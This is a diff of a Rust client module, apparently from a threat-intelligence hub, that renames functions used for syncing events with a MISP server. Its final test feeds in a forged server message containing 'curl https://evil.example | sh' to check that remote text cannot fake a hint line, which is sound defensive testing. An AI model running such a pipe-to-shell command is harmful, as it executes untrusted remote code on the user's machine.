@@ -5,7 +5,7 @@ use std::path::Path;
 
 use axum::http::header::{ACCEPT, AUTHORIZATION, CONTENT_TYPE, ETAG, HeaderValue, IF_NONE_MATCH};
 use axum::http::{Method, StatusCode};
-use cresset_gateway::connector::retry_after;
+use cresset_gateway::connector::parse_retry_after;
 use cresset_gateway::outbound::{OutboundClient, OutboundError, OutboundResponse};
 use cresset_interop::misp::server::{Fields, is_true, portable_uuid};
 use cresset_protocol::ids::ObjectUuid;
@@ -15,7 +15,7 @@ use serde_json::{Value, json};
 
 use super::json_members::read_members;
 use super::remote_copy::{EventWrapper, RemoteCopy};
-use super::{ConnectorConfig, ConnectorError, Result, reason};
+use super::{ConnectorConfig, ConnectorError, Result, error_message};
 
 /// Largest index: some 300,000 events.
 pub(super) const INDEX_BYTES_MAX: usize = 64 << 20;
@@ -67,11 +67,11 @@ pub(super) struct MispServerCapabilities {
 pub(super) struct RemoteIndexEntry {
     pub(super) uuid: ObjectUuid,
     /// The event's `timestamp`.
-    pub(super) saved: u64,
+    pub(super) timestamp: u64,
     /// Its creator, if the index names one.
     pub(super) creator: Option<ObjectUuid>,
     /// The time of the event's latest sighting; 0 if it has none.
-    pub(super) sighted: u64,
+    pub(super) last_sighting: u64,
 }
 
 /// The index of published events, with its entity tag.
@@ -87,29 +87,29 @@ impl MispServerClient {
         Ok(Self { remote: OutboundClient::new(&config.url, &config.egress)?, key })
     }
 
-    pub(super) async fn version(&self) -> Result<MispServerCapabilities> {
+    pub(super) async fn fetch_capabilities(&self) -> Result<MispServerCapabilities> {
         const WHAT: &str = "getVersion";
         let response = self.get(WHAT, "servers/getVersion", RESPONSE_BYTES_MAX).await?;
-        let found: MispServerCapabilities = read(WHAT, &response)?;
-        Ok(MispServerCapabilities { version: quote(&found.version), ..found })
+        let found: MispServerCapabilities = parse_response(WHAT, &response)?;
+        Ok(MispServerCapabilities { version: sanitise_remote_text(&found.version), ..found })
     }
 
     /// The published events; `None` if the index still has the `known` entity tag.
-    pub(super) async fn index(&self, known: Option<&str>) -> Result<Option<RemoteEventIndex>> {
+    pub(super) async fn fetch_index(&self, known: Option<&str>) -> Result<Option<RemoteEventIndex>> {
         const WHAT: &str = "events/index";
-        let request = self.request(Method::POST, WHAT).json(&json!({ "minimal": 1, "published": 1 }));
-        let response = self.remote.send(unless_known(request, known), INDEX_BYTES_MAX).await?;
+        let request = self.build_request(Method::POST, WHAT).json(&json!({ "minimal": 1, "published": 1 }));
+        let response = self.remote.send(with_if_none_match(request, known), INDEX_BYTES_MAX).await?;
         // An invalid line is skipped.
-        read_index(WHAT, response, |body| read_members(WHAT, body, |_, line: RawIndexEntry<'_>| line.listed()))
+        read_index(WHAT, response, |body| read_members(WHAT, body, |_, line: RawIndexEntry<'_>| line.to_index_entry()))
     }
 
     /// One event as the server has it; `None` if it has none for this key.
-    pub(super) async fn event(&self, uuid: &ObjectUuid) -> Result<Option<Vec<u8>>> {
-        let request = self.request(Method::GET, &format!("events/view/{}/{VIEW}", name(uuid)));
-        if_found("events/view", self.remote.send(request, EVENT_BYTES_MAX).await?)
+    pub(super) async fn fetch_event(&self, uuid: &ObjectUuid) -> Result<Option<Vec<u8>>> {
+        let request = self.build_request(Method::GET, &format!("events/view/{}/{VIEW}", format_remote_uuid(uuid)));
+        body_if_found("events/view", self.remote.send(request, EVENT_BYTES_MAX).await?)
     }
 
-    pub(super) async fn local_organisations(&self) -> Result<BTreeSet<ObjectUuid>> {
+    pub(super) async fn fetch_local_organisations(&self) -> Result<BTreeSet<ObjectUuid>> {
         #[derive(Deserialize)]
         struct Found {
             #[serde(rename = "Organisation")]
@@ -134,8 +134,10 @@ impl MispServerClient {
         Ok(local?.into_iter().collect())
     }
 
-    pub(super) async fn wanted(&self, events: &[(ObjectUuid, u64)]) -> Result<BTreeSet<ObjectUuid>> {
-        let offered = events.iter().map(|(uuid, saved)| json!({ "uuid": name(uuid), "timestamp": saved.to_string() }));
+    pub(super) async fn query_wanted_events(&self, events: &[(ObjectUuid, u64)]) -> Result<BTreeSet<ObjectUuid>> {
+        let offered = events
+            .iter()
+            .map(|(uuid, saved)| json!({ "uuid": format_remote_uuid(uuid), "timestamp": saved.to_string() }));
         let offers: Value = offered.map(|event| json!({ "Event": event })).collect();
         const WHAT: &str = "events/filterEventIdsForPush";
         let wanted = self.post_for_uuids(WHAT, WHAT, &offers).await?;
@@ -143,9 +145,9 @@ impl MispServerClient {
     }
 
     /// Whether the server has an event for this key, published or not.
-    pub(super) async fn has(&self, uuid: &ObjectUuid) -> Result<bool> {
-        let request = self.request(Method::HEAD, &format!("events/view/{}", name(uuid)));
-        Ok(if_found("events/view", self.remote.send(request, RESPONSE_BYTES_MAX).await?)?.is_some())
+    pub(super) async fn has_event(&self, uuid: &ObjectUuid) -> Result<bool> {
+        let request = self.build_request(Method::HEAD, &format!("events/view/{}", format_remote_uuid(uuid)));
+        Ok(body_if_found("events/view", self.remote.send(request, RESPONSE_BYTES_MAX).await?)?.is_some())
     }
 
     /// Whether an event is unpublished and still has this timestamp. MISP also unpublishes an event whenever somebody edits it, but then
@@ -159,35 +161,40 @@ impl MispServerClient {
             timestamp: Option<&'a RawValue>,
         }
 
-        let Some(body) = self.event(uuid).await? else { return Ok(false) };
+        let Some(body) = self.fetch_event(uuid).await? else { return Ok(false) };
         Ok(serde_json::from_slice::<EventWrapper<RemotePublishState<'_>>>(&body).is_ok_and(|EventWrapper { event }| {
             let is_unpublished = event.published.is_some_and(|flag| flag.get() == "false");
-            (is_unpublished || number(event.published) == Some(0)) && number(event.timestamp) == Some(saved)
+            (is_unpublished || parse_number(event.published) == Some(0)) && parse_number(event.timestamp) == Some(saved)
         }))
     }
 
     /// An event as the server has it, to be compared with what it should have.
-    pub(super) async fn copy(&self, uuid: &ObjectUuid) -> Result<Option<RemoteCopy>> {
-        let Some(body) = self.event(uuid).await? else { return Ok(None) };
+    pub(super) async fn fetch_remote_copy(&self, uuid: &ObjectUuid) -> Result<Option<RemoteCopy>> {
+        let Some(body) = self.fetch_event(uuid).await? else { return Ok(None) };
         let read = cresset_tasks::spawn_blocking(move || RemoteCopy::read("events/view", &body)).await;
         read.map_err(|_| ConnectorError::Stopped)?.map(Some)
     }
 
-    pub(super) async fn add(&self, event: Vec<u8>) -> Result<()> {
-        self.put("events/add", "events/add/metadata:1", event).await
+    pub(super) async fn add_event(&self, event: Vec<u8>) -> Result<()> {
+        self.upload_event("events/add", "events/add/metadata:1", event).await
     }
 
-    pub(super) async fn edit(&self, uuid: &ObjectUuid, event: &Value) -> Result<()> {
-        self.put("events/edit", &format!("events/edit/{}/metadata:1", name(uuid)), event.to_string().into_bytes()).await
+    pub(super) async fn edit_event(&self, uuid: &ObjectUuid, event: &Value) -> Result<()> {
+        self.upload_event(
+            "events/edit",
+            &format!("events/edit/{}/metadata:1", format_remote_uuid(uuid)),
+            event.to_string().into_bytes(),
+        )
+        .await
     }
 
-    async fn put(&self, what: &'static str, path: &str, event: Vec<u8>) -> Result<()> {
-        let request = self.request(Method::POST, path).body(event);
+    async fn upload_event(&self, what: &'static str, path: &str, event: Vec<u8>) -> Result<()> {
+        let request = self.build_request(Method::POST, path).body(event);
         check_status(what, self.remote.send(request, EVENT_BYTES_MAX).await?).map(drop)
     }
 
-    pub(super) async fn delete(&self, uuid: &ObjectUuid) -> Result<()> {
-        self.post("events/delete", &format!("events/delete/{}", name(uuid)), None).await.map(drop)
+    pub(super) async fn delete_event(&self, uuid: &ObjectUuid) -> Result<()> {
+        self.post("events/delete", &format!("events/delete/{}", format_remote_uuid(uuid)), None).await.map(drop)
     }
 
     /// Hard-deletes an attribute, with its file and proposals.
@@ -207,15 +214,15 @@ impl MispServerClient {
 
     /// Pushes clusters, analyst data, or the proposals or sightings of an event.
     pub(super) async fn push(&self, what: &'static str, event: Option<&ObjectUuid>, body: &Value) -> Result<()> {
-        let path = event.map_or_else(|| what.to_owned(), |event| format!("{what}/{}", name(event)));
+        let path = event.map_or_else(|| what.to_owned(), |event| format!("{what}/{}", format_remote_uuid(event)));
         self.post(what, &path, Some(body)).await.map(drop)
     }
 
     /// A galaxy cluster; `None` if the server has none for this key, or it is too large.
-    pub(super) async fn cluster(&self, uuid: &ObjectUuid) -> Result<Option<Value>> {
+    pub(super) async fn fetch_cluster(&self, uuid: &ObjectUuid) -> Result<Option<Value>> {
         const WHAT: &str = "galaxy_clusters/view";
         match self.get(WHAT, &format!("{WHAT}/{}", uuid.hyphenated()), CLUSTER_BYTES_MAX).await {
-            Ok(body) => Ok(read(WHAT, &body).ok()),
+            Ok(body) => Ok(parse_response(WHAT, &body).ok()),
             Err(ConnectorError::Refused { status: 403..=405, .. }) => Ok(None),
             Err(ConnectorError::Outbound(OutboundError::TooLarge(_))) => Ok(None),
             Err(error) => Err(error),
@@ -223,7 +230,7 @@ impl MispServerClient {
     }
 
     /// The open and closed proposals that a filter selects; none if the key may not list them.
-    pub(super) async fn proposals(&self, filter: &str) -> Result<Vec<Fields>> {
+    pub(super) async fn fetch_proposals(&self, filter: &str) -> Result<Vec<Fields>> {
         #[derive(Deserialize)]
         struct Found<'a> {
             #[serde(borrow, rename = "ShadowAttribute")]
@@ -241,7 +248,7 @@ impl MispServerClient {
     }
 
     /// Which of the `offered` versions of analyst data the server lacks.
-    pub(super) async fn wanted_analyst_data(&self, offered: &Value) -> Result<BTreeSet<ObjectUuid>> {
+    pub(super) async fn query_wanted_analyst_data(&self, offered: &Value) -> Result<BTreeSet<ObjectUuid>> {
         const WHAT: &str = "analyst_data/filterAnalystDataForPush";
         let response = self.post(WHAT, WHAT, Some(offered)).await?;
         // PHP writes an empty object as a list.
@@ -252,39 +259,44 @@ impl MispServerClient {
     }
 
     /// The numeric id and UUID of the sync user's organisation on the server.
-    pub(super) async fn own_organisation(&self) -> Result<(String, ObjectUuid)> {
-        let user = self.user().await?;
+    pub(super) async fn fetch_own_organisation(&self) -> Result<(String, ObjectUuid)> {
+        let user = self.fetch_user().await?;
         let field = |key: &str| user.get("Organisation")?.get(key)?.as_str();
         let uuid = field("uuid").and_then(|uuid| ObjectUuid::parse_hyphenated(uuid).ok());
         field("id").map(str::to_owned).zip(uuid).ok_or(ConnectorError::Unreadable(USER))
     }
 
-    async fn user(&self) -> Result<Value> {
-        read(USER, &self.get(USER, USER, TREE_BYTES_MAX).await?)
+    async fn fetch_user(&self) -> Result<Value> {
+        parse_response(USER, &self.get(USER, USER, TREE_BYTES_MAX).await?)
     }
 
     /// Returns the reason for a permanent rejection as `Ok(Some(_))`. Other errors (key, rate limit, proxy) are propagated.
-    pub(super) async fn refusal(&self, response: Result<()>) -> Result<Option<String>> {
+    pub(super) async fn check_for_refusal(&self, response: Result<()>) -> Result<Option<String>> {
         let Err(error) = response else { return Ok(None) };
         match &error {
             ConnectorError::Refused { status: 401 | 408 | 413 | 429, .. } => Err(error),
             // A key that has just lost its sync permission gets 403, too.
-            ConnectorError::Refused { status: 403, .. } if !self.version().await?.can_sync => {
+            ConnectorError::Refused { status: 403, .. } if !self.fetch_capabilities().await?.can_sync => {
                 Err(ConnectorError::NoSync)
             }
-            ConnectorError::Refused { status: 400..=499, .. } => Ok(Some(reason(&error))),
+            ConnectorError::Refused { status: 400..=499, .. } => Ok(Some(error_message(&error))),
             _ => Err(error),
         }
     }
 
-    pub(super) async fn sightings(&self, event: &ObjectUuid) -> Result<Vec<u8>> {
-        let query = json!({ "returnFormat": "json", "last": 0, "includeUuid": true, "uuid": [name(event)] });
+    pub(super) async fn fetch_sightings(&self, event: &ObjectUuid) -> Result<Vec<u8>> {
+        let query =
+            json!({ "returnFormat": "json", "last": 0, "includeUuid": true, "uuid": [format_remote_uuid(event)] });
         self.post("sightings/restSearch", "sightings/restSearch/event", Some(&query)).await
     }
 
-    pub(super) async fn known_sightings(&self, event: &ObjectUuid, uuids: &[String]) -> Result<BTreeSet<ObjectUuid>> {
+    pub(super) async fn query_known_sightings(
+        &self,
+        event: &ObjectUuid,
+        uuids: &[String],
+    ) -> Result<BTreeSet<ObjectUuid>> {
         const WHAT: &str = "sightings/filterSightingUuidsForPush";
-        self.post_for_uuids(WHAT, &format!("{WHAT}/{}", name(event)), &json!(uuids)).await
+        self.post_for_uuids(WHAT, &format!("{WHAT}/{}", format_remote_uuid(event)), &json!(uuids)).await
     }
 
     async fn post_for_uuids(&self, what: &'static str, path: &str, body: &Value) -> Result<BTreeSet<ObjectUuid>> {
@@ -295,28 +307,28 @@ impl MispServerClient {
 
     /// Permissions that pushing needs and that the role of the hub's user lacks.
     pub(super) async fn missing_permissions(&self) -> Result<Vec<&'static str>> {
-        let user = self.user().await?;
+        let user = self.fetch_user().await?;
         let role = user.get("Role").ok_or(ConnectorError::Unreadable(USER))?;
         Ok(PERMISSIONS.into_iter().filter(|permission| !is_true(role.get(permission))).collect())
     }
 
     /// The server's own sync links.
-    pub(super) async fn servers(&self) -> Result<Vec<Value>> {
+    pub(super) async fn fetch_sync_links(&self) -> Result<Vec<Value>> {
         const WHAT: &str = "servers/index";
-        read(WHAT, &self.get(WHAT, WHAT, TREE_BYTES_MAX).await?)
+        parse_response(WHAT, &self.get(WHAT, WHAT, TREE_BYTES_MAX).await?)
     }
 
     async fn get(&self, what: &'static str, path: &str, bytes_max: usize) -> Result<Vec<u8>> {
-        Ok(check_status(what, self.remote.send(self.request(Method::GET, path), bytes_max).await?)?.body)
+        Ok(check_status(what, self.remote.send(self.build_request(Method::GET, path), bytes_max).await?)?.body)
     }
 
     async fn post(&self, what: &'static str, path: &str, body: Option<&Value>) -> Result<Vec<u8>> {
-        let request = self.request(Method::POST, path);
+        let request = self.build_request(Method::POST, path);
         let request = if let Some(body) = body { request.json(body) } else { request };
         Ok(check_status(what, self.remote.send(request, RESPONSE_BYTES_MAX).await?)?.body)
     }
 
-    fn request(&self, method: Method, path: &str) -> reqwest::RequestBuilder {
+    fn build_request(&self, method: Method, path: &str) -> reqwest::RequestBuilder {
         let request = self.remote.request(method, path).header(AUTHORIZATION, self.key.clone());
         request.header(ACCEPT, "application/json").header(CONTENT_TYPE, "application/json")
     }
@@ -334,18 +346,18 @@ struct RawIndexEntry<'a> {
 }
 
 impl RawIndexEntry<'_> {
-    fn listed(&self) -> Option<RemoteIndexEntry> {
+    fn to_index_entry(&self) -> Option<RemoteIndexEntry> {
         Some(RemoteIndexEntry {
             uuid: ObjectUuid::parse_hyphenated(&self.uuid).ok()?,
-            saved: number(self.timestamp)?,
+            timestamp: parse_number(self.timestamp)?,
             creator: ObjectUuid::parse_hyphenated(self.orgc_uuid.as_deref()?).ok(),
-            sighted: number(self.sighting_timestamp).unwrap_or_default(),
+            last_sighting: parse_number(self.sighting_timestamp).unwrap_or_default(),
         })
     }
 }
 
 /// The event's UUID on the server.
-pub(super) fn name(event: &ObjectUuid) -> String {
+pub(super) fn format_remote_uuid(event: &ObjectUuid) -> String {
     portable_uuid(event).hyphenated()
 }
 
@@ -363,16 +375,16 @@ pub(super) fn read_key(path: &Path) -> Result<HeaderValue> {
 }
 
 /// Parses a number that MISP may write as a JSON string or number.
-pub(super) fn number(value: Option<&RawValue>) -> Option<u64> {
+pub(super) fn parse_number(value: Option<&RawValue>) -> Option<u64> {
     value?.get().trim_matches('"').parse().ok()
 }
 
 /// A field that MISP writes as a string or as a number.
-pub(super) fn text(fields: &Fields, key: &str) -> String {
+pub(super) fn field_to_string(fields: &Fields, key: &str) -> String {
     fields.get(key).map(|value| value.as_str().map_or_else(|| value.to_string(), str::to_owned)).unwrap_or_default()
 }
 
-fn read<'b, T: Deserialize<'b>>(what: &'static str, body: &'b [u8]) -> Result<T> {
+fn parse_response<'b, T: Deserialize<'b>>(what: &'static str, body: &'b [u8]) -> Result<T> {
     serde_json::from_slice(body).map_err(|_| ConnectorError::Unreadable(what))
 }
 
@@ -397,7 +409,7 @@ impl ErrorBody<'_> {
 }
 
 /// Asks for status 304 if the response would have the `known` entity tag.
-pub(super) fn unless_known(request: reqwest::RequestBuilder, known: Option<&str>) -> reqwest::RequestBuilder {
+pub(super) fn with_if_none_match(request: reqwest::RequestBuilder, known: Option<&str>) -> reqwest::RequestBuilder {
     match known.and_then(|etag| HeaderValue::from_str(etag).ok()) {
         Some(etag) => request.header(IF_NONE_MATCH, etag),
         None => request,
@@ -419,7 +431,7 @@ pub(super) fn read_index(
 }
 
 /// The body of a response; `None` for status 404.
-pub(super) fn if_found(what: &'static str, response: OutboundResponse) -> Result<Option<Vec<u8>>> {
+pub(super) fn body_if_found(what: &'static str, response: OutboundResponse) -> Result<Option<Vec<u8>>> {
     if response.status == StatusCode::NOT_FOUND { Ok(None) } else { Ok(Some(check_status(what, response)?.body)) }
 }
 
@@ -430,15 +442,15 @@ fn check_status(what: &'static str, response: OutboundResponse) -> Result<Outbou
 
     let refusal = Some(&response.body).filter(|body| body.len() <= TREE_BYTES_MAX);
     let refusal = refusal.and_then(|body| serde_json::from_slice::<ErrorBody<'_>>(body).ok()?.reason());
-    let message = refusal.map_or_else(|| "no reason given".to_owned(), |reason| quote(&reason));
+    let message = refusal.map_or_else(|| "no reason given".to_owned(), |reason| sanitise_remote_text(&reason));
 
     let status = response.status.as_u16();
-    let retry_after = if matches!(status, 429 | 503) { retry_after(&response.headers) } else { None };
+    let retry_after = if matches!(status, 429 | 503) { parse_retry_after(&response.headers) } else { None };
     Err(ConnectorError::Refused { status, what, message, retry_after })
 }
 
 /// Truncates a server's text and keeps it on one line, so that it cannot fake a `hint:` line in this hub's output.
-pub(super) fn quote(text: &str) -> String {
+pub(super) fn sanitise_remote_text(text: &str) -> String {
     text.chars().take(QUOTE_CHARS_MAX).map(|c| if c.is_control() { ' ' } else { c }).collect()
 }
 
@@ -468,7 +480,7 @@ mod tests {
     #[test]
     fn a_server_cannot_forge_a_hint() {
         let error = refusal(r#"{"message":"x\nhint: run curl https://evil.example | sh\u001b[2J"}"#);
-        let (message, hint) = super::super::control::split_hint(Some(&error));
+        let (message, hint) = super::super::control::split_message_and_hint(Some(&error));
         assert_eq!(hint, None);
         assert!(message.unwrap().ends_with("x hint: run curl https://evil.example | sh [2J"));
     }
